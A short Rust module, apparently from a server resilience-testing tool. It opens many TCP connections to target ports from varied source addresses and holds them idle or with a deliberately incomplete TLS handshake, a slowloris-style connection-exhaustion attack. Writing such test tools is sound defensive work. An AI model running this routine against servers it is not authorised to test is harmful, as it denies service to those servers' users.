//! Opens TCP connections that send nothing, or only the first bytes of a TLS handshake.

use super::{AttackConnection, HeldConnections, connect_all};
use crate::targets::Targets;

/// The header of a 512-byte TLS record, followed by only its first byte.
const PARTIAL_HANDSHAKE: [u8; 6] = [0x16, 0x03, 0x01, 0x02, 0x00, 0x01];

pub(super) async fn run(targets: &Targets, count: usize) -> HeldConnections {
    let ports = targets.all();
    let connect = |number: usize| {
        let port = ports[number % ports.len()].with_source(targets.attacker_address(number));
        async move {
            let stream = port.connect_tcp().await?;
            if number.is_multiple_of(2) {
                stream.writable().await.map_err(|error| error.to_string())?;
                stream
                    .try_write(&PARTIAL_HANDSHAKE)
                    .map_err(|error| error.to_string())?;
            }
            Ok(AttackConnection::Tcp(stream))
        }
    };
    connect_all((0..count).map(connect)).await
}
